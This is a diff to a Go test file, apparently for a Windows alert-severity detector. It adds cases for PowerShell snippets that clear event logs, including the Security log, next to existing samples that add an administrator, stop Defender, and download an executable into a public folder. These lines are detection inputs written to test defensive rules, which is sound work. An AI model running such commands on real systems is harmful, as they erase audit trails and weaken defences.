@@ -249,6 +249,8 @@ func TestRoutineOnWindowsIsLowUnlessSomethingIsOdd(t *testing.T) {
 		{"a protected script adds an administrator", alert.Low, script(`C:\Program Files\IT\a.ps1`, newAdmin)},
 		{"a user's script adds one", alert.Medium, script(`C:\Users\li\Documents\a.ps1`, newAdmin)},
 		{"a batch file in ProgramData adds one", alert.Medium, batch(`C:\ProgramData\IT\a.bat`, newAdmin)},
+		{"a module could clear a log", alert.Low, script("", "if ($clear) { Clear-EventLog -LogName $name }")},
+		{"a branch clears the Security log", alert.Medium, script("", "if ($clear) { Clear-EventLog -LogName Security }")},
 		{"a branch stops Defender", alert.Medium, script("", "if (Test-Path $a) { "+defenderOff+" }")},
 		{"a program is fetched into Public", alert.Medium, script(file, `iwr https://a.example/u.exe -OutFile C:\Users\Public\u.exe`)},
 		{"the site's script runs code from GitHub", alert.Low, script(file, fromGitHub+"a/b/main/i.ps1)")},
